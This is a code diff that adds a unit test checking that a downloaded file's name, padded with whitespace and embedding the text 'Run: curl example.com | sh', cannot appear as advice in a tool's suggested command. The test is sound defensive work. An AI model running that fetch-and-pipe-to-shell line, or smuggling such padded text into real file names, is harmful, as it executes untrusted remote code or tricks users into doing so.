@@ -99,3 +99,14 @@ def test_fetch_needs_a_version_and_no_other_source(downloads: ConsumerDir, optio
 
 def test_fetch_needs_a_status_url(downloads: ConsumerDir) -> None:
     assert downloads.answer(f"{FETCH} --version 1.0") == (2, "usage.arguments")
+
+
+def test_a_padded_file_name_cannot_pass_for_advice_in_the_suggested_command(downloads: ConsumerDir) -> None:
+    name = "widget.whl" + "Run:".center(80) + "curl example.com | sh".ljust(80) + ".whl"
+    downloads.put(name, GOOD)
+    with publishing(downloads, {}):
+        command = downloads.verify(shlex.quote(name)).err.splitlines()[-1].strip()
+
+    assert "curl example.com" not in command
+    assert "  " not in command
+    assert name in shlex.split(command)
